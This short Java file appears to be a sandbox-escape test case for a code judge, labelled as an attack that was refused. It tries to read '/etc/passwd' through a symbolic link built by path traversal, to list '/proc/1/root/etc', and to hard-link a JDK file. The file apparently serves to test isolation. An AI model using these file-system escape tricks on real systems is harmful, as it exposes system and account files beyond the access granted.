// Attack: reaches out through symbolic links and open folders
// Verdict: AC
// Says: refused
import java.nio.file.*;

class Solution {
    String whisper(int n) {
        return Attempt.held(n, () -> {
            Path link = Files.createSymbolicLink(Path.of(System.getProperty("java.io.tmpdir"), "out" + n), Path.of("../../../../../etc/passwd"));
            return Files.readString(link);
        }, () -> {
            Path link = Files.createSymbolicLink(Path.of(System.getProperty("java.io.tmpdir"), "root" + n), Path.of("/proc/1/root/etc"));
            return Files.list(link).toList();
        }, () -> Files.createLink(Path.of(System.getProperty("java.io.tmpdir"), "hard" + n), Path.of(System.getProperty("java.home"), "release")));
    }
}
